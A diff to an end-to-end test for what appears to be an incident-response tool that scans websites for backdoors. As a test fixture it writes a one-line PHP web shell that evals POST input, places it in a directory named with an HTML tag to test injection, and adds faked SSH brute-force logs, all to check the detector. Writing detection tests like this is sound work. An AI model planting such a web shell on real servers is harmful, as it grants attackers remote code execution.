@@ -1,5 +1,9 @@
 // Compromised hosts as the province sees them. takeover.mjs tests a single site with live traffic.
 import assert from 'node:assert/strict'
+import { execFileSync, spawnSync } from 'node:child_process'
+import { mkdirSync, mkdtempSync, readdirSync, rmSync, writeFileSync } from 'node:fs'
+import { tmpdir } from 'node:os'
+import { join } from 'node:path'
 import { answer, press } from '../casework.mjs'
 import { wordingFaults } from '../wording.mjs'
 
@@ -12,6 +16,21 @@ const openFirstRow = async (page) => {
 function guessedLogin() {
   const line = (i, outcome) => `2026-03-02T10:00:${10 + i}+08:00 web1 sshd[7]: ${outcome} password for root from 203.0.113.9 port ${4000 + i} ssh2\n`
   return Buffer.from(Array.from({ length: 31 }, (_, i) => line(i, i < 30 ? 'Failed' : 'Accepted')).join(''))
+}
+
+/** Unpacks program.zip and runs it on a website with a web shell. Returns the path of the evidence file. */
+function collectEvidence(stick) {
+  execFileSync('python3', ['-m', 'zipfile', '-e', 'program.zip', '.'], { cwd: stick })
+  execFileSync('chmod', ['+x', 'fengsui-check'], { cwd: stick })
+  const website = join(stick, 'website', '<b>')
+  mkdirSync(website, { recursive: true })
+  writeFileSync(join(website, 'upload.php'), '<?php @eval($_POST["c"]); ?>')
+  // In namespaces of its own, it sees none of this machine's processes, connections and logs.
+  const script = 'mount -t tmpfs tmpfs /var/log && exec ./fengsui-check --web-root website'
+  const run = spawnSync('unshare', ['-rmnpf', '--mount-proc', 'sh', '-c', script], { cwd: stick, encoding: 'utf8' })
+  const name = readdirSync(stick).find((name) => name.endsWith('.evidence.zip'))
+  assert.ok(name, run.stderr)
+  return join(stick, name)
 }
 
 export const pages = [
@@ -107,6 +126,42 @@ export default async function ({ step, person, open, check, call, until, settled
     await answer(page)
     await page.waitForSelector('.empty')
     await open(page, `/incidents/${number}`, '.files')
+    await sees(page, '.files', '日志排查报告')
+  })
+
+  await step("the program from a host's page writes evidence, which reaches that page and an incident", async () => {
+    const page = await person('duty')
+    const host = await findHost(page)
+    const { number } = await call(page, 'POST', '/cases', { kind: 'incident', title: '网站目录中有后门' })
+    await open(page, `/compromised/${host.id}`)
+    await press(page, '.kept-checks', '下载排查工具')
+    await page.waitForSelector('dialog select')
+    await check(page, 'the offer of the program')
+    const downloading = page.waitForEvent('download')
+    await answer(page, { target: `linux-${process.arch === 'arm64' ? 'arm64' : 'amd64'}` })
+    const stick = mkdtempSync(join(tmpdir(), 'stick-'))
+    try {
+      await (await downloading).saveAs(join(stick, 'program.zip'))
+      await press(page, '.kept-checks', '上传日志排查')
+      await page.waitForSelector('.empty')
+      await page.setInputFiles('main input[type=file]', collectEvidence(stick))
+      await page.getByRole('button', { name: '保存结果' }).click({ timeout: 120_000 })
+    } finally {
+      rmSync(stick, { recursive: true })
+    }
+    await answer(page, { incident: number })
+    await sees(page, '.check-source', number)
+    await sees(page, '.timeline', 'upload.php')
+    await sees(page, '.machine-state', '内容与摘要一致')
+    await page.locator('.machine-state summary', { hasText: '可疑脚本' }).click()
+    await sees(page, '.machine-state td', '<b>')
+    await check(page, 'a checked machine')
+
+    await page.click(`.attachments a[href$="${host.id}"]`)
+    await page.waitForSelector('.story-steps')
+    await sees(page, '.kept-checks', '.evidence.zip')
+    await open(page, `/incidents/${number}`, '.kept-checks')
+    await sees(page, '.kept-checks', '.evidence.zip')
     await sees(page, '.files', '日志排查报告')
   })
 
